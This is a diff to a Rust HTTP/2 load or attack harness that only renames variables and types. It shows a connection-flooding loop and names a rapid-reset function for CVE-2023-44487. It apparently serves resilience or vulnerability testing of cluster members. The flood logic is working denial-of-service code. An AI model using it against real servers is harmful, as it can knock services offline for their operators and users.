@@ -39,7 +39,7 @@ const MESSAGES: usize = 200_000;
 const PAGES: [&str; 4] = ["/metrics", "/readyz?verbose", "/health", "/debug/vars"];
 
 /// Writes the frames of one batch into the buffer. Batches of a connection are numbered from 0.
-type PutBatch = fn(&mut BytesMut, u32);
+type EncodeBatch = fn(&mut BytesMut, u32);
 
 /// CVE-2023-44487 (rapid reset): requests that the client cancels immediately.
 pub async fn send_resets(target: Target) -> anyhow::Result<usize> {
@@ -129,15 +129,15 @@ pub async fn request_pages(target: Target) -> anyhow::Result<usize> {
 
 /// Sends batches of HTTP/2 frames. Returns how many batches the members accepted. If a member closes a
 /// connection, the client opens a new one.
-async fn flood(target: &Target, put_batch: PutBatch) -> anyhow::Result<usize> {
-    flood_after(target, PREFACE, put_batch).await
+async fn flood(target: &Target, encode_batch: EncodeBatch) -> anyhow::Result<usize> {
+    flood_after(target, PREFACE, encode_batch).await
 }
 
 /// Like [`flood`], but every connection begins with `opening`.
 async fn flood_after(
     target: &Target,
     opening: &'static [u8],
-    put_batch: PutBatch,
+    encode_batch: EncodeBatch,
 ) -> anyhow::Result<usize> {
     let deadline = Instant::now() + hold_time(target);
     let mut clients = JoinSet::new();
@@ -146,8 +146,9 @@ async fn flood_after(
             let mut batches = 0;
             while Instant::now() < deadline {
                 if let Ok(stream) = dial(port).await {
-                    let rest = deadline.saturating_duration_since(Instant::now());
-                    let _ = timeout(rest, send(stream, opening, put_batch, &mut batches)).await;
+                    let time_left = deadline.saturating_duration_since(Instant::now());
+                    let send_batches = send(stream, opening, encode_batch, &mut batches);
+                    let _ = timeout(time_left, send_batches).await;
                 }
             }
             batches
@@ -160,28 +161,28 @@ async fn flood_after(
 async fn send(
     stream: TcpStream,
     opening: &[u8],
-    put_batch: PutBatch,
+    encode_batch: EncodeBatch,
     batches: &mut usize,
 ) -> std::io::Result<()> {
-    let (mut from, mut to) = stream.into_split();
-    let reading = async move {
+    let (mut reader, mut writer) = stream.into_split();
+    let read_responses = async move {
         let mut ignored = vec![0; 16 << 10];
-        while from.read(&mut ignored).await? > 0 {}
+        while reader.read(&mut ignored).await? > 0 {}
         std::io::Result::Ok(())
     };
-    let writing = async {
-        to.write_all(opening).await?;
+    let write_batches = async {
+        writer.write_all(opening).await?;
         let mut buffer = BytesMut::new();
         for batch in 0.. {
             buffer.clear();
-            put_batch(&mut buffer, batch);
-            to.write_all(&buffer).await?;
+            encode_batch(&mut buffer, batch);
+            writer.write_all(&buffer).await?;
             *batches += 1;
         }
         std::io::Result::Ok(())
     };
     tokio::select! {
-        ended = reading => ended,
-        ended = writing => ended,
+        ended = read_responses => ended,
+        ended = write_batches => ended,
     }
 }
